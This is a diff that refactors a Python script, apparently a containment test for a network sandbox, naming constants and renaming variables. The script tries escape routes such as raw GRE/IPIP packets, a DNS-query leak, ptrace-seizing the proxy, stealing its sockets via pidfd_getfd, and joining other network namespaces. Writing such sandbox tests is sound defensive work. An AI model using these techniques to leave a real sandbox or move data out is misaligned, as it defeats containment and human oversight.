@@ -17,10 +17,16 @@ import sys
 import termios
 from collections.abc import Iterable
 
-V4, V6, PORT, ABSTRACT = sys.argv[1], sys.argv[2], int(sys.argv[3]), sys.argv[4]
+V4, V6, PORT, ABSTRACT_NAME = sys.argv[1], sys.argv[2], int(sys.argv[3]), sys.argv[4]
 ADDRESSES = ((socket.AF_INET, V4), (socket.AF_INET6, V6))
 TIMEOUT_SECONDS = 2.0
 PROXY_PID = os.getppid()
+CLONE_NEWNS, CLONE_NEWUSER, CLONE_NEWNET = 0x00020000, 0x10000000, 0x40000000
+SYS_IO_URING_SETUP, SYS_PIDFD_GETFD = 425, 438
+PTRACE_SEIZE = 0x4206
+AF_VSOCK = 40
+IPPROTO_IPIP, IPPROTO_GRE = 4, 47
+ESCAPED_EXIT_CODE = 42
 libc = ctypes.CDLL(None, use_errno=True)
 
 
@@ -32,9 +38,9 @@ def gets_reply(kind: int, family: int, address: str, port: int = PORT, protocol:
         return sock.recv(100) == b"outside"
 
 
-def eager_any(tries: Iterable[bool]) -> bool:
+def eager_any(results: Iterable[bool]) -> bool:
     """Like ``any``, but without short-circuiting."""
-    return bool(sum(tries))
+    return bool(sum(results))
 
 
 def tcp() -> bool:
@@ -51,18 +57,18 @@ def dns_over_tcp() -> bool:
 
 def other_protocols() -> bool:
     """Try ICMP datagram sockets, SCTP and multipath TCP."""
-    tries = [
+    results = [
         succeeds(gets_reply, socket.SOCK_DGRAM, socket.AF_INET, V4, 0, socket.IPPROTO_ICMP),
         succeeds(gets_reply, socket.SOCK_DGRAM, socket.AF_INET6, V6, 0, socket.IPPROTO_ICMPV6),
         succeeds(gets_reply, socket.SOCK_SEQPACKET, socket.AF_INET, V4, PORT, socket.IPPROTO_SCTP),
         succeeds(gets_reply, socket.SOCK_STREAM, socket.AF_INET, V4, PORT, 262),  # multipath TCP
     ]
-    return any(tries)
+    return any(results)
 
 
 def raw_packets() -> bool:
     echo = b"\x08\x00\xf7\xff\x00\x00\x00\x00"
-    for protocol in (socket.IPPROTO_ICMP, 47, 4):
+    for protocol in (socket.IPPROTO_ICMP, IPPROTO_GRE, IPPROTO_IPIP):
         with socket.socket(socket.AF_INET, socket.SOCK_RAW, protocol) as sock:
             sock.sendto(echo, (V4, 0))
     return False  # a leak would show up in the packet capture
@@ -77,23 +83,23 @@ def frames() -> bool:
 
 
 def name_lookup() -> bool:
-    """A name can carry data out, whether or not it exists."""
+    """Leak data in a DNS query. The query itself is the leak, even if the name doesn't exist."""
     return any("outside" in str(answer) for answer in socket.getaddrinfo("secret-data.example.org", 80))
 
 
 def abstract_socket() -> bool:
     with socket.socket(socket.AF_UNIX) as sock:
-        sock.connect(f"\0{ABSTRACT}")
+        sock.connect(f"\0{ABSTRACT_NAME}")
         return sock.recv(100) == b"outside"
 
 
 def virtual_machine_socket() -> bool:
-    socket.socket(40, socket.SOCK_STREAM).close()
+    socket.socket(AF_VSOCK, socket.SOCK_STREAM).close()
     return True
 
 
 def io_uring() -> bool:
-    return libc.syscall(425, 1, ctypes.create_string_buffer(120)) >= 0
+    return libc.syscall(SYS_IO_URING_SETUP, 1, ctypes.create_string_buffer(120)) >= 0
 
 
 def name_lookup_by_the_kernel() -> bool:
@@ -114,16 +120,16 @@ def terminal_injection() -> bool:
 
 def other_namespaces() -> bool:
     """Enter the network namespace of any process outside, directly and from a new user namespace."""
-    own = os.stat("/proc/self/ns/net").st_ino
+    own_inode = os.stat("/proc/self/ns/net").st_ino
     for new_user in (False, True):
         if new_user:
-            libc.unshare(0x10000000)
+            libc.unshare(CLONE_NEWUSER)
         for pid in filter(str.isdigit, os.listdir("/proc")):
             try:
                 file = os.open(f"/proc/{pid}/ns/net", os.O_RDONLY)
             except OSError:
                 continue
-            if os.fstat(file).st_ino != own and libc.setns(file, 0x40000000) == 0:
+            if os.fstat(file).st_ino != own_inode and libc.setns(file, CLONE_NEWNET) == 0:
                 return True
             os.close(file)
     return False
@@ -131,10 +137,10 @@ def other_namespaces() -> bool:
 
 def proxy_sockets() -> bool:
     """Attach to the proxy with ptrace, or steal one of its sockets."""
-    if libc.ptrace(0x4206, PROXY_PID, 0, 0) == 0:
+    if libc.ptrace(PTRACE_SEIZE, PROXY_PID, 0, 0) == 0:
         return True
     pidfd = os.pidfd_open(PROXY_PID)
-    return any(libc.syscall(438, pidfd, number, 0) >= 0 for number in range(64))
+    return any(libc.syscall(SYS_PIDFD_GETFD, pidfd, number, 0) >= 0 for number in range(64))
 
 
 def rules_and_routes() -> bool:
@@ -150,7 +156,7 @@ def rules_and_routes() -> bool:
 
 
 def new_network() -> bool:
-    libc.unshare(0x10000000 | 0x40000000 | 0x00020000)
+    libc.unshare(CLONE_NEWUSER | CLONE_NEWNET | CLONE_NEWNS)
     return tcp() or udp()
 
 
@@ -185,8 +191,8 @@ def succeeds_in_child(attempt: object) -> bool:
     """Run an attempt in a child process, because some attempts change the process's state."""
     pid = os.fork()
     if pid == 0:
-        os._exit(42 if succeeds(attempt) else 0)
-    return os.waitstatus_to_exitcode(os.waitpid(pid, 0)[1]) == 42
+        os._exit(ESCAPED_EXIT_CODE if succeeds(attempt) else 0)
+    return os.waitstatus_to_exitcode(os.waitpid(pid, 0)[1]) == ESCAPED_EXIT_CODE
 
 
 print(json.dumps([attempt.__name__ for attempt in ATTEMPTS if succeeds_in_child(attempt)]))
